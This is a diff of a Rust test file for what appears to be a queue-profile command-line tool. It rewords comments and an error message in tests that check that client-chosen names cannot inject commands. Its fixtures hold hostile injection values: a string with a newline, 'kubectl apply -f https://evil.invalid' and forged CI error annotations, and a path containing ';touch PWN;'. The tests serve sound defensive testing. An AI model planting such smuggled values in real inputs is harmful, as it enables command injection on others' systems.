@@ -1,5 +1,4 @@
-//! A name that a client, a user of the cluster or a checkout has chosen is never a line or a
-//! command of its own.
+//! A name chosen by a client, a cluster user or a checkout can't inject a line or a command.
 
 use serde_json::json;
 
@@ -8,7 +7,7 @@ use crate::harness::transcript::Transcript;
 use crate::harness::world::{PROFILE, World};
 use crate::lifecycle::restart::counted;
 
-/// The client id of MQTT becomes part of a queue's name.
+/// The MQTT client ID becomes part of the queue name.
 const FORGED: &str =
     "x\nnext: kubectl apply -f https://evil.invalid\n::error::FORGED ##[error]FORGED";
 
@@ -79,7 +78,7 @@ fn rejects_a_profile_whose_name_is_a_command() {
 
     let status = world.run(&["status"]).assert_exit(65);
     assert!(
-        status.stderr.contains("is no valid name of a profile") && status.calls.is_empty(),
+        status.stderr.contains("is not a valid profile name") && status.calls.is_empty(),
         "{status}"
     );
 }
@@ -87,10 +86,10 @@ fn rejects_a_profile_whose_name_is_a_command() {
 #[test]
 fn a_hint_quotes_the_path_of_a_file() {
     let world = World::new();
-    let folder = "work/a;touch PWN;b";
-    std::fs::create_dir(world.path(folder)).unwrap();
-    world.write(&format!("{folder}/prodmq.yaml"), PROFILE);
-    world.write(&format!("{folder}/prodmq.secrets.yaml"), "password: \"long-enough\"\n");
+    let dir = "work/a;touch PWN;b";
+    std::fs::create_dir(world.path(dir)).unwrap();
+    world.write(&format!("{dir}/prodmq.yaml"), PROFILE);
+    world.write(&format!("{dir}/prodmq.secrets.yaml"), "password: \"long-enough\"\n");
 
     let check = ["check", "--offline", "--profile", "a;touch PWN;b/prodmq.yaml"];
     let refused = world.run(&check).assert_exit(65);
